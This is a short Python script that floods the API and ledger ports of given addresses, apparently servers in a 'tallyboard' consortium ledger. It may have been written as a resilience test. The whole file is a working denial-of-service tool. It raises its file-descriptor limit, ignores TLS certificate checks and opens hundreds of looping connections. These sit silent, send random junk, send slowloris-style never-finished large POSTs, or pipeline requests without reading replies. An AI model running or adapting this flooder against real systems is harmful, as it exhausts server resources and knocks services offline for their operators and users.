"""A stranger that floods members: python flood.py API_PORT LEDGER_PORT ADDRESS... It runs until it is killed, and prints a dot for each hundred connections."""
import asyncio
import contextlib
import itertools
import os
import resource
import ssl
import sys

ANY_CERTIFICATE = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
ANY_CERTIFICATE.check_hostname, ANY_CERTIFICATE.verify_mode = False, ssl.CERT_NONE
READ = b"\x0a\x02\x0a\x00"  # the state of the consortium
connections = itertools.count(1)


def head(method, length):
    return f"POST /tallyboard.v1.PublicService/{method} HTTP/1.1\r\nHost: m\r\nContent-Type: application/proto\r\nContent-Length: {length}\r\n\r\n".encode()


async def silent(reader, writer):
    await reader.read()


async def junk(reader, writer):
    writer.write(os.urandom(2000))
    await reader.read()


async def unfinished(reader, writer):
    writer.write(head("Submit", 30 << 20) + bytes(6 << 20))
    while True:
        await writer.drain()
        await asyncio.sleep(1)
        writer.write(bytes(20_000))


async def unread(reader, writer):
    while True:
        writer.write((head("Read", len(READ)) + READ) * 20)
        await writer.drain()
        await asyncio.sleep(0.5)


async def again_and_again(address, port, tls, attack):
    while True:
        with contextlib.suppress(OSError, EOFError):
            reader, writer = await asyncio.open_connection(address, port, ssl=tls)
            if next(connections) % 100 == 0:
                print(".", end="", flush=True)
            try:
                await attack(reader, writer)
            finally:
                writer.transport.abort()
        await asyncio.sleep(1)


async def main(api, ledger, *addresses):
    resource.setrlimit(resource.RLIMIT_NOFILE, (resource.getrlimit(resource.RLIMIT_NOFILE)[1],) * 2)
    plan = [(ledger, None, silent, 600), (ledger, None, junk, 50), (api, None, silent, 600), (api, ANY_CERTIFICATE, silent, 300),
            (api, ANY_CERTIFICATE, unfinished, 20), (api, ANY_CERTIFICATE, unread, 20)]
    await asyncio.gather(*(again_and_again(address, int(port), tls, attack) for address in addresses for port, tls, attack, count in plan for _ in range(count)))


if __name__ == "__main__":
    asyncio.run(main(*sys.argv[1:]))
